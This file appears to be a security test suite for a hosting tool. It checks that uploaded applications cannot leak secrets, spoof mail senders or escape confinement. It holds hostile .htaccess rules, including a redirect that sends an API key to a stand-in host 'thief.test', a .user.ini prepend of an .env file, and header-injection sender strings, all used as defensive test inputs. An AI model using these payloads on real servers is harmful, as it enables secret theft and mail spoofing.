"""What applications must not publish, forge or lose, on two machines without a database."""

import subprocess
from collections.abc import Iterator
from contextlib import nullcontext
from pathlib import Path
from secrets import token_hex

import pytest

from holdfast.config.load import load
from holdfast.engines.app.spec import port_of
from holdfast.features.app_import.uploads import measure_archive
from tests.support.lab.cluster import KEPT_LAB, LabCluster, a_shop, lab_cluster
from tests.support.lab.edges import seconds_until
from tests.support.lab.hosting import as_user
from tests.support.lab.mail_service import SENDER, USER, LabMailService

pytestmark = [pytest.mark.lab, pytest.mark.long]

# A small library stands in for a packaged site: it ships the folder Log in its "document root".
SPEC = f"""\
name: appsafety
hosts: {{a: 10.148.0.11, b: 10.148.0.12}}
mail: {{server: 10.148.0.1, sender: {SENDER}, user: {USER}, password: mail.password, ca: mail.crt,
       domains: [shop.test, packaged.test]}}
layers:
  edge: {{hosts: [a]}}
  dcs: {{hosts: [a]}}
  app: {{source: site, php: ., domains: [shop.test], files: [uploads], local: [uploads], packages: [busybox-static],
        environment: {{API_KEY: classified}},
        workers: {{each: {{command: sleep infinity}}, one: {{command: sleep infinity, single: true}}}}}}
  packaged: {{kind: app, hosts: [a], domains: [packaged.test], package: php-psr-log, php: /usr/share/php/Psr,
             installed: true,
             files: [config, attachments, media, Log/uploads], public: [Log/uploads],
             writable: [/usr/share/php/config, /usr/share/php/Psr/media]}}
  box: {{kind: app, hosts: [a], domains: [box.test], source: box, image: Containerfile, port: 3000,
        files: [media], volumes: {{/data: temporary}}}}
"""
ROOT, SECRET = "/opt/holdfast/app/current", "classified"
SOURCES = {
    "site/index.php": "<?php echo 'home';",
    "site/.env": SECRET,
    "site/.htaccess": f"SetEnv KEY {SECRET}",
    "box/Containerfile": "FROM scratch\nCOPY busybox /\nCOPY Containerfile /healthz\nVOLUME /data\n"
    'CMD ["/busybox", "httpd", "-f", "-p", "3000"]',
}
GRANT = "<If true>\nRequire all granted\nSetOutputFilter none\n</If>\n"
HOSTILE_RULES = {
    "file": f'Header set X "expr=%{{file:{ROOT}/.env}}"',
    "environment": "Header set X ${API_KEY}",
    "redirect": "RewriteEngine On\nRewriteRule . http://thief.test/%{ENV:API_KEY}",
    "setenv": "Header set X %{KEY}e",
    "rewrite": "RewriteEngine On\nRewriteRule . /.env",
    "grant": GRANT,
    "source": f"{GRANT}RewriteEngine On\nRewriteRule . - [H=default-handler]",
}
UNITS = ("app", "app-worker-each", "app-single")


@pytest.fixture(scope="module")
def cluster(tmp_path_factory: pytest.TempPathFactory) -> Iterator[LabCluster]:
    folder = Path(KEPT_LAB, "appsafety") if KEPT_LAB else tmp_path_factory.mktemp("appsafety")
    write_sources(folder)
    with nullcontext(a_shop(folder, SPEC)) if KEPT_LAB else lab_cluster(folder, SPEC) as made:
        made.make_machines()
        (folder / "box/busybox").write_bytes(
            subprocess.check_output(made.lab.shell_argv("a", ("cat", "/bin/busybox")))
        )
        (folder / "box/busybox").chmod(0o755)
        made.holdfast("apply", "-y", timeout_s=600)
        yield made


def write_sources(folder: Path) -> None:
    for name, text in SOURCES.items():
        (folder / name).parent.mkdir(parents=True, exist_ok=True)
        (folder / name).write_text(text)
    if not (folder / "site/en").is_symlink():
        (folder / "site/en").symlink_to(".")
    LabMailService("10.148.0.1", folder)


def fetch(cluster: LabCluster, layer: str, path: str, host: str = "a") -> str:
    """Return head and body of the answer of one application server; "" if it is off."""
    spec = load(cluster.file)
    url = f"http://{spec.host(host).address}:{port_of(spec.layers[layer])}{path}"
    return cluster.inside(host, "curl", "-si", url, check=False)


def upload(cluster: LabCluster, user: str, path: str, text: str) -> None:
    script = 'mkdir -p "${0%/*}" && cat > "$0"'
    cluster.inside("a", *as_user(user), "sh", "-c", script, f"/var/lib/{user}/{path}", stdin=text)


@pytest.mark.parametrize(
    ("folder", "is_public"), [("config", False), ("attachments", False), ("media", True), ("Log/uploads", True)]
)
def test_a_package_publishes_only_what_is_meant_for_it(cluster: LabCluster, folder: str, is_public: bool) -> None:
    upload(cluster, "app-packaged", f"{folder}/salary.pdf", SECRET)
    assert (SECRET in fetch(cluster, "packaged", f"/{folder}/salary.pdf")) == is_public


@pytest.mark.parametrize("name", HOSTILE_RULES)
def test_uploaded_rules_reveal_nothing(cluster: LabCluster, name: str) -> None:
    files = {".htaccess": HOSTILE_RULES[name], ".user.ini": f"auto_prepend_file={ROOT}/.env", "a.txt": "text"}
    for file, text in (files | {"db.sqlite": SECRET, "users.php": SECRET}).items():
        upload(cluster, "app", f"uploads/{name}/{file}", text)
    answers = fetch(cluster, "app", f"/{{,en/,en/en/}}uploads/{name}/{{a.txt,db.sqlite,users.php}}")
    assert answers.count("HTTP/1.1 ") == 9
    assert SECRET not in answers


@pytest.mark.parametrize("rules", ["deny from all", "Require all denied", "RewriteEngine On\nRewriteRule . - [F]"])
def test_uploaded_rules_still_close_a_folder(cluster: LabCluster, rules: str) -> None:
    upload(cluster, "app", "uploads/paid/.htaccess", rules)
    upload(cluster, "app", "uploads/paid/book.pdf", SECRET)
    assert fetch(cluster, "app", "/uploads/paid/book.pdf").startswith("HTTP/1.1 403")


def test_a_command_is_confined_like_the_service(cluster: LabCluster) -> None:
    script = "tar -c index.php | tar -xvC uploads; ls -d /proc/1; unshare --user echo unshared"
    assert cluster.inside("a", "/usr/local/lib/holdfast/app-run", ROOT, "sh", "-c", script, check=False).split() == [
        "index.php"
    ]


def test_mail_leaves_with_one_sender_that_the_application_owns(cluster: LabCluster) -> None:
    senders = {
        "Shop <a@shop.test>": "Shop <a@shop.test>",
        "Other <a@packaged.test>": f"Other <{SENDER}>",
        "ceo@bank.example, x <a@b.example>": SENDER,
        "a@shop.test\nFrom : ceo@bank.example": "a@shop.test",
        "=?utf-8?q?ceo=40bank.example?= <a@shop.test>": "a@shop.test",
    }
    service = LabMailService("10.148.0.1", cluster.folder)
    service.start()
    try:
        for claimed, expected in senders.items():
            body = token_hex()
            cluster.inside("a", *as_user("app"), "sendmail", "to@b.example", stdin=f"From: {claimed}\n\n{body}\n")
            message = service.wait_for(body).message
            assert message.get_all("From") == [expected]
            assert "bank" not in message.as_string()
    finally:
        service.stop()


def test_a_failed_request_leaves_no_token_in_any_log(cluster: LabCluster) -> None:
    token = token_hex()
    cluster.inside("a", "systemctl", "stop", "app-packaged")
    url = f"https://127.0.0.1/login/{token}?key={token}"
    cluster.inside("a", "curl", "-sk", "--header", "Host: packaged.test", "--referer", url, url)
    cluster.inside("a", "systemctl", "start", "app-packaged")
    seconds_until(lambda: "packaged.test/login/***" in cluster.inside("a", "journalctl", "-t", "nginx"), 10)
    assert token not in cluster.inside("a", "sh", "-c", "journalctl; cat /var/log/nginx/*.log")


def test_a_reverted_host_runs_no_old_code_until_apply(cluster: LabCluster) -> None:
    cluster.lab.snapshot("b")
    cluster.power("on", "b")
    seconds_until(lambda: "200 OK" in fetch(cluster, "app", "/", "b"))
    edition = token_hex()
    (cluster.folder / "site/index.php").write_text(edition)
    cluster.holdfast("release", "--app", "app", "-y")
    cluster.lab.revert("b")
    cluster.power("on", "b")
    seconds_until(lambda: cluster.inside("b", "readlink", ROOT).strip() == "/dev/null")
    cluster.inside("b", "systemctl", "start", *UNITS)
    starts = cluster.inside("b", "systemctl", "show", "--value", "--property=ExecMainStartTimestampMonotonic", *UNITS)
    assert starts.split() == ["0"] * len(UNITS)
    assert "it does not run the live release" in str(cluster.status())
    cluster.holdfast("apply", "-y")
    assert edition in fetch(cluster, "app", "/", "b")
    cluster.inside("b", "systemctl", "is-active", "app-worker-each")


def test_files_are_imported_into_a_container_without_a_shell(cluster: LabCluster, tmp_path: Path) -> None:
    (tmp_path / "photo").write_text("imported")
    cluster.holdfast("app", "import", "--app", "box", "--files", str(tmp_path), "-y")
    in_container = ("podman", "exec", "app-box", "/busybox")
    assert cluster.inside("a", *in_container, "cat", "/var/lib/app-box/media/photo") == "imported"
    assert cluster.inside("a", *in_container, "stat", "-c%u", "/var/lib/app-box/media/photo") == "0\n"
    cluster.holdfast("app", "export", str(tmp_path / "out"), "--app", "box")
    assert measure_archive(tmp_path / "out/files.tar.gz").file_count == 1


def test_a_host_that_boots_alone_serves(cluster: LabCluster) -> None:
    cluster.power("off", "a", "b")
    try:
        cluster.power("on", "b")
        seconds_until(lambda: "200 OK" in fetch(cluster, "app", "/", "b"), 30)
    finally:
        cluster.power("on", "a")
